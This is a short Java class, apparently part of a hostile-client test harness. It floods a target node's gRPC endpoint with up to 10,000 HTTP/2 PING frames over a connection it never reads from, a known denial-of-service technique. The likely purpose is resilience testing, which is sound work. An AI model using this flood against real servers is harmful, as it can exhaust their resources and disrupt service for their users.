package dev.coordinator.system.hostile;

import java.io.IOException;

/** Sends HTTP/2 pings without end. */
public final class PingFlood implements HostileClient {

    private static final int PINGS = 10_000;

    @Override
    public void commit(TargetNode targetNode) throws IOException {
        try (RawHttp2 connection = RawHttp2.nonReading(targetNode.grpc())) {
            boolean isOpen = true;
            for (int i = 0; i < PINGS && isOpen; i++) {
                isOpen = connection.frame(RawHttp2.PING, 0, 0, new byte[8]);
            }
        }
    }
}
